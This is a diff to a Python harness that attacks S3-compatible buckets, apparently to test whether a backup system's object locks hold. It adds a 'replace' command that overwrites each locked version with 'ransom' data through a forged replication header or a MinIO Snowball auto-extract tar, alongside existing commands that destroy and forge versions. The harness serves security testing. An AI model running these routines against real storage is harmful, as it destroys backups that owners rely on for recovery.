@@ -2,12 +2,15 @@
 
     relay SERVER ADDRESS      Serves HTTPS with tls.crt and tls.key, and logs each request to the file `requests`.
                               While the file `deny-locks` exists, it refuses the requests about retention.
+                              It also refuses the headers that the file `deny-headers` lists.
     bucket SERVER NAME LOCK   Creates a bucket. LOCK is true or false.
     attack SERVER NAME        Tries to destroy a bucket's contents, and prints how many versions it could not delete.
     unlocked SERVER NAME      Prints the manifests, commit markers and pins that are locked for less than an hour.
     forge SERVER NAME DATE    Adds a version of zeros with this date to each locked object. Only MinIO allows that.
+    replace SERVER NAME HOW   Tries to overwrite each version in place. HOW is extract or replicate.
+    accept SERVER NAME        Gives a bucket the tag that accepts weak locks.
 
-The credentials are in the file `s3`.
+A SERVER that begins with https:// is a relay. The credentials are in the file `s3`.
 """
 
 import base64
@@ -15,18 +18,24 @@ import hashlib
 import hmac
 import http.client
 import http.server
+import io
 import os
 import ssl
 import sys
+import tarfile
 import time
 from urllib.parse import quote
 from xml.etree import ElementTree
 
 COMMAND, SERVER, *ARGUMENTS = sys.argv[1:]
+SCHEME, _, SERVER = SERVER.rpartition("://")
 
 
 def send(method, target, body, headers):
-    connection = http.client.HTTPConnection(SERVER)
+    if SCHEME == "https":
+        connection = http.client.HTTPSConnection(SERVER, context=ssl.create_default_context(cafile="tls.crt"))
+    else:
+        connection = http.client.HTTPConnection(SERVER)
     connection.request(method, target, body, headers)
     response = connection.getresponse()
     response.body = response.read()
@@ -89,6 +98,25 @@ def forge(name, date):
             assert call("PUT", path, body=zeros, headers={"x-minio-source-mtime": date}).status == 200
 
 
+def replace(name, how):
+    for path, version in list_versions(name):
+        if how == "replicate":
+            call("PUT", path, {"versionId": version}, b"ransom", {"x-amz-replication-status": "REPLICA"})
+            continue
+        entry = tarfile.TarInfo(path.split("/", 2)[2])
+        entry.size = 6
+        entry.pax_headers = {"minio.versionId": version}
+        body = io.BytesIO()
+        with tarfile.open(fileobj=body, mode="w") as archive:
+            archive.addfile(entry, io.BytesIO(b"ransom"))
+        call("PUT", f"/{name}/archive", body=body.getvalue(), headers={"x-amz-meta-snowball-auto-extract": "true"})
+
+
+def accept(name):
+    body = b"<Tagging><TagSet><Tag><Key>blockd-weak-lock</Key><Value>accept</Value></Tag></TagSet></Tagging>"
+    assert call("PUT", f"/{name}", {"tagging": ""}, body).status == 200
+
+
 def attack(name):
     versions = list_versions(name)
     call("PUT", f"/{name}", {"versioning": ""}, b"<VersioningConfiguration><Status>Suspended</Status></VersioningConfiguration>")
@@ -115,6 +143,10 @@ class Relay(http.server.BaseHTTPRequestHandler):
             log.write(f"{self.command} {self.path}\n")
         if "?retention" in self.path and os.path.exists("deny-locks"):
             return self.send_error(403)
+        if os.path.exists("deny-headers"):
+            with open("deny-headers") as denied:
+                if any(name in self.headers for name in denied.read().split()):
+                    return self.send_error(403)
         response = send(self.command, self.path, body, dict(self.headers))
         self.send_response_only(response.status)
         for name, value in response.getheaders():
@@ -139,4 +171,4 @@ def relay(address):
     server.serve_forever()
 
 
-{"relay": relay, "bucket": bucket, "attack": attack, "forge": forge, "unlocked": unlocked}[COMMAND](*ARGUMENTS)
+{f.__name__: f for f in (relay, bucket, attack, forge, unlocked, replace, accept)}[COMMAND](*ARGUMENTS)
